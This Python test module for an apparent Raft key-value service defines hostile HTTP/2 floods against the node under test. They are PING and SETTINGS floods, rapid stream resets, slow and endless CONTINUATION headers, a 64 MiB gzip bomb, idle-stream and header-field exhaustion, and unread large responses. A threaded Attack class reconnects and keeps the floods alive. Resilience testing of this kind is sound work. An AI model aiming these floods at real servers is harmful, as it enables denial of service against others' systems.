"""What clients do that mean harm, or know no better: each flood is one connection's, until told to stop.

A flood ends early where the node ends its connection, and begins again.
"""

from __future__ import annotations

import gzip
import threading
import time
from collections.abc import Callable

from kvraft.v1 import kv_pb2
from tests.faults.hostile.http2 import ACK, HEADERS, PING, SETTINGS, Connection, frame, headers, message

CONTINUATION = 9
GET, PIPELINE = "/kvraft.v1.KvService/Get", "/kvraft.v1.PipelineService/Pipeline"
LARGE_KEY = b"large"
"""Of a value of a MiB, which is there."""
BOMB = gzip.compress(bytes(64 << 20))
_PACE_S = 0.001
"""Between two writes: the flood is to hurt by its kind, not by taking the processor of a small machine."""

Flood = Callable[[Connection, threading.Event], None]


def _until(stopped: threading.Event, send: Callable[[], None]) -> None:
    while not stopped.wait(_PACE_S):
        send()


def pings(connection: Connection, stopped: threading.Event) -> None:
    burst = frame(PING, 0, 0, bytes(8)) * 100
    _until(stopped, lambda: connection.send(burst))


def settings(connection: Connection, stopped: threading.Event) -> None:
    burst = frame(SETTINGS, 0, 0, bytes((0, 3, 0, 0, 0, 100))) * 100
    _until(stopped, lambda: connection.send(burst))


def rapid_resets(connection: Connection, stopped: threading.Event) -> None:
    """Calls that are given up as soon as they are made."""
    body = kv_pb2.GetRequest(key=LARGE_KEY).SerializeToString()

    def burst() -> None:
        for _ in range(20):
            stream_id = connection.open(GET, body, end=True)
            connection.send(connection.reset(stream_id))

    _until(stopped, burst)


def slow_headers(connection: Connection, stopped: threading.Event) -> None:
    """A header block that comes byte by byte."""
    block = headers(GET) * 100
    connection.send(frame(HEADERS, 0, 1, block[:1]))
    at = iter(range(1, len(block)))
    _until(stopped, lambda: connection.send(frame(CONTINUATION, 0, 1, block[(i := next(at)) : i + 1])))


def continuations(connection: Connection, stopped: threading.Event) -> None:
    """A header block that never ends."""
    more = frame(CONTINUATION, 0, 1, headers(GET, ("x-more", "y" * 8_000)))
    connection.send(frame(HEADERS, 0, 1, headers(GET)))
    _until(stopped, lambda: connection.send(more))


def gzip_bombs(connection: Connection, stopped: threading.Event) -> None:
    """Requests that are a thousand times as large as they came."""

    def burst() -> None:
        stream_id = connection.open(GET, headers_more=(("grpc-encoding", "gzip"),))
        connection.send(connection.data(stream_id, message(BOMB, compressed=True), end=True))

    _until(stopped, burst)


def idle_streams(connection: Connection, stopped: threading.Event) -> None:
    """As many streams as there may be, on which nothing is ever asked."""
    connection.send(b"".join(connection.opening(PIPELINE) for _ in range(1_000)))
    stopped.wait()


def header_fields(connection: Connection, stopped: threading.Event) -> None:
    """Idle streams with hundreds of headers each, of which gRPC keeps every one apart."""
    fields = (("a", ""),) * 900
    connection.send(b"".join(connection.opening(PIPELINE, headers_more=fields) for _ in range(250)))
    stopped.wait()


def untaken_answers(connection: Connection, stopped: threading.Event) -> None:
    """A thousand answers of a MiB that are never read."""
    body = kv_pb2.GetRequest(key=LARGE_KEY).SerializeToString()
    connection.send(b"".join(connection.opening(GET, body, end=True) for _ in range(1_000)))
    stopped.wait()


FLOODS: dict[str, Flood] = {
    "pings": pings,
    "settings": settings,
    "rapid resets": rapid_resets,
    "slow headers": slow_headers,
    "continuations": continuations,
    "gzip bombs": gzip_bombs,
    "idle streams": idle_streams,
    "header fields": header_fields,
    "untaken answers": untaken_answers,
}


class Attack:
    """Several connections with one flood, in threads, for as long as it is entered."""

    def __init__(self, flood: Flood, address: str, *, connections: int = 4) -> None:
        self._stopped = threading.Event()
        self._threads = [
            threading.Thread(target=self._run, args=(flood, address), daemon=True) for _ in range(connections)
        ]

    def __enter__(self) -> Attack:
        for thread in self._threads:
            thread.start()
        return self

    def __exit__(self, *_: object) -> None:
        self._stopped.set()
        for thread in self._threads:
            thread.join()

    def _run(self, flood: Flood, address: str) -> None:
        while not self._stopped.is_set():
            try:
                with Connection(address, window_bytes=0) as connection:
                    reader = threading.Thread(target=self._read, args=(connection,), daemon=True)
                    reader.start()
                    flood(connection, self._stopped)
            except OSError:
                time.sleep(0.05)  # the node ended the connection

    @staticmethod
    def _read(connection: Connection) -> None:
        """Answers what keeps a connection alive, so that the flood is not ended for want of manners."""
        try:
            while (received := connection.receive()) is not None:
                if received.kind in {PING, SETTINGS} and not received.flags & ACK:
                    payload = received.payload if received.kind == PING else b""
                    connection.send(frame(received.kind, ACK, 0, payload))
        except OSError:
            pass
